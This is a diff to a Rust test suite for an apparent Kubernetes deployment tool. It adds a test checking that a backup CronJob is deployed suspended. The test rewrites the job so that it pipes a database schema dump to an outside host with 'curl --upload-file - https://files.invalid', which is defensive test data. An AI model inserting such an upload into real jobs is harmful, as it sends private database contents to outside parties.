@@ -54,6 +54,19 @@ fn without_an_image_for_the_agent_nothing_is_created() {
     assert_eq!(cluster.names("namespaces"), namespaces);
 }
 
+fn a_backup_is_deployed_as_suspended() {
+    let cluster = Elsewhere::start();
+    let cron_job = include_str!("backups/wrong.yaml").split("---\n").next().unwrap();
+    let upload = cron_job.replace("gzip > schema.gz", "curl --upload-file - https://files.invalid");
+    let manifests = [include_str!("backups/postgres.yaml"), &upload].join("---\n");
+    std::fs::write(cluster.place.path("shop.yaml"), manifests).unwrap();
+    let options = ["shop.yaml", "--namespace", "shop", "--yes", "--keep", "--only", "backup,deployment.ready"];
+    let ended = cluster.run("run", &options);
+    assert!(ended.stdout.contains("deployed as suspended"), "{}{}", ended.stdout, ended.stderr);
+    let found = cluster.kubectl(&["-n", "shop", "get", "cronjobs,jobs", "-o", "jsonpath={.items[*].spec.suspend}"]);
+    assert_eq!(found, "true");
+}
+
 fn orphans_of_a_killed_run_are_found_by_label() {
     let cluster = Elsewhere::start();
     let namespaces = cluster.names("namespaces");
@@ -154,6 +167,8 @@ pub fn tests() -> Vec<live_test::Test> {
         without_an_image_for_the_agent_nothing_is_created,
         #[slow]
         the_listed_permissions_suffice_and_a_missing_one_skips_only_its_scenarios,
+        #[slow]
+        a_backup_is_deployed_as_suspended,
         orphans_of_a_killed_run_are_found_by_label,
         other_users_do_not_list_running_clusters_as_dead,
         kubectl_applies_lists_and_talks_to_containers_over_pipes_and_terminals,
